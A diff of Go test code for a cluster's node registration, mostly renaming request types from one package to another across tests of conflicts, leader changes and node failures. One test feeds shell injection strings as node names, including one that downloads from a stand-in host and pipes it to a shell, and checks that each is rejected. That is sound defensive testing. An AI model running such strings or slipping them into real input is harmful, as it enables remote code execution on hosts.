@@ -38,14 +38,14 @@ func TestCopiedDataDirectoryIsRejected(t *testing.T) {
 		double.row.Incarnation = 2
 		double.connect(leader)
 		row := double.row
-		_, err := leader.Register(context.Background(), &api.Registration{Node: &row})
+		_, err := leader.Register(context.Background(), &rpc.Registration{Node: &row})
 		wantCode(t, err, api.CodeConflict)
 		_, err = rpc.NewPeer(double.session.Call).Sessions(asOwner(),
-			&api.SessionReport{Server: "s1", Full: true})
+			&rpc.SessionReport{Server: "s1", Full: true})
 		wantCode(t, err, api.CodeForbidden)
 		n.disconnect()
 		time.Sleep(time.Second)
-		if _, err := leader.Register(context.Background(), &api.Registration{Node: &row}); err != nil {
+		if _, err := leader.Register(context.Background(), &rpc.Registration{Node: &row}); err != nil {
 			t.Errorf("after the first one has disconnected: %v", err)
 		}
 	})
@@ -68,13 +68,13 @@ func TestNodeGoesDownDuringRegistration(t *testing.T) {
 
 		life := n.row
 		life.Incarnation++
-		var resp *api.RegistrationAnswer
+		var resp *rpc.RegistrationAnswer
 		var err error
 		start, done := time.Now(), make(chan struct{})
 		go func() {
 			defer close(done)
 			resp, err = m.Register(context.Background(),
-				&api.Registration{Node: &life, Inventory: []api.InventoryItem{{ID: web[0].ID,
+				&rpc.Registration{Node: &life, Inventory: []rpc.InventoryItem{{ID: web[0].ID,
 					Phase: api.PhaseRunning}}})
 		}()
 		time.Sleep(time.Second)
@@ -164,7 +164,7 @@ func TestOldLeaderRejectsRegistration(t *testing.T) {
 		synctest.Wait() // otherwise, a heartbeat response that has already arrived would confirm the leader
 		row := n.row
 		_, err := leader.Enroll(asOwner(),
-			&api.Registration{Node: &row, Inventory: []api.InventoryItem{{ID: 1 << 40}}})
+			&rpc.Registration{Node: &row, Inventory: []rpc.InventoryItem{{ID: 1 << 40}}})
 		wantCode(t, err, api.CodeNotLeader)
 		c.net.Heal()
 	})
@@ -192,7 +192,7 @@ func TestNewLeaderRejectsCopiedNode(t *testing.T) {
 		row := n.row
 		row.Incarnation++
 		start := time.Now()
-		_, err := leader.Register(context.Background(), &api.Registration{Node: &row})
+		_, err := leader.Register(context.Background(), &rpc.Registration{Node: &row})
 		wantCode(t, err, api.CodeConflict)
 		if time.Since(start) >= sessions.InitialReportTimeout+time.Second {
 			t.Errorf("waited %s for a dead server", time.Since(start))
@@ -211,7 +211,7 @@ func TestAttackCommandInNodeName(t *testing.T) {
 		for _, name := range []string{"x;curl evil|sh", "$(id)", "`id`", "a'b", "a b", "a\nb", "*", "-force"} {
 			row := n.row
 			row.Name = name
-			_, err := m.Register(t.Context(), &api.Registration{Node: &row})
+			_, err := m.Register(t.Context(), &rpc.Registration{Node: &row})
 			wantCode(t, err, api.CodeInvalid)
 			request := api.JoinRequest{ID: row.ID, Role: api.RoleClient, Name: name}
 			wantCode(t, request.Check(), api.CodeInvalid)
